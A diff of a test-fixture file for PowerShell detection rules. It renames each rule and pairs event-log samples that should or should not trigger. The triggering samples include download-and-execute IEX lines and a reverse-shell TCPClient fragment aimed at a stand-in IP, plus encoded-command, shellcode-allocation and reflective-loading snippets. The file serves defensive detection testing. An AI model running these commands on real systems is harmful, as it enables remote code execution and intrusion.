@@ -1,4 +1,4 @@
-- rule: Script fetched from the web and run at once
+- rule: PowerShell script downloads and executes code
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'IEX (New-Object Net.WebClient).DownloadString(''http://203.0.113.7/a'')'}
@@ -11,7 +11,7 @@
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-WebRequest https://x.example/a.zip -OutFile a.zip'}
-- rule: Program fetched from an unusual place
+- rule: PowerShell download from a suspicious source
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '(New-Object Net.WebClient).DownloadFile(''http://x.example/a.exe'', ''a.exe'')'}
@@ -20,70 +20,70 @@
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-WebRequest https://x.example/a.zip -OutFile a.zip'}
-- rule: Packed program or script opened in memory
+- rule: PowerShell decodes a compressed or encrypted payload
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'iex ([Text.Encoding]::UTF8.GetString([Convert]::FromBase64String($a)))'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[Convert]::FromBase64String($a)'}
-- rule: Command written so that it cannot be read
+- rule: Obfuscated PowerShell script
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[char]73+[char]69+[char]88+[char]32+[char]40+[char]78+[char]101'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[char]13+[char]10'}
-- rule: Program loaded into memory by PowerShell
+- rule: Reflective assembly loading in PowerShell
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[Reflection.Assembly]::Load([Convert]::FromBase64String($a))'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '[Reflection.Assembly]::Load(''System.Web'')'}
-- rule: Code put into memory by PowerShell
+- rule: Shellcode injection in PowerShell
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '$m = $k::VirtualAlloc(0, 4096, 0x3000, 0x40)'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Get-Process | Sort WS'}
-- rule: Shell on this machine handed to somebody
+- rule: PowerShell reverse shell
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '$c = New-Object Net.Sockets.TCPClient(''203.0.113.7'', 443); iex $d'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '$c = New-Object Net.Sockets.TCPClient(''fs1'', 445); $c.Connected'}
-- rule: PowerShell speaks over a named pipe
+- rule: Named pipe used by PowerShell
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: '$p = New-Object IO.Pipes.NamedPipeServerStream(''x'')'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Get-ChildItem \\.\pipe\}
-- rule: Tool of attackers runs in PowerShell
+- rule: PowerShell attack framework function
   fires:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-AllChecks | Out-File a.txt'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: Invoke-Pester}
-- rule: PowerShell started without its logs
+- rule: PowerShell 2.0 engine started
   fires:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, "HostVersion=2.0\r\n\tEngineVersion=2.0\r\n"]}
   quiet:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, "HostVersion=5.1\r\n\tEngineVersion=5.1\r\n"]}
-- rule: PowerShell started with a hidden or coded command
+- rule: PowerShell engine started with an encoded or hidden command
   fires:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, "HostApplication=powershell -nop -enc SQBFAFgAIAAoAE4AZQB3AC0ATwBiAGoA\r\n"]}
   quiet:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, "HostApplication=powershell -File a.ps1 -Encoding utf8\r\n"]}
-- rule: Somebody works in PowerShell from another machine
+- rule: Inbound PowerShell remoting session
   fires:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, "HostName=ServerRemoteHost\r\n\tHostVersion=1.0.0.0\r\n"]}
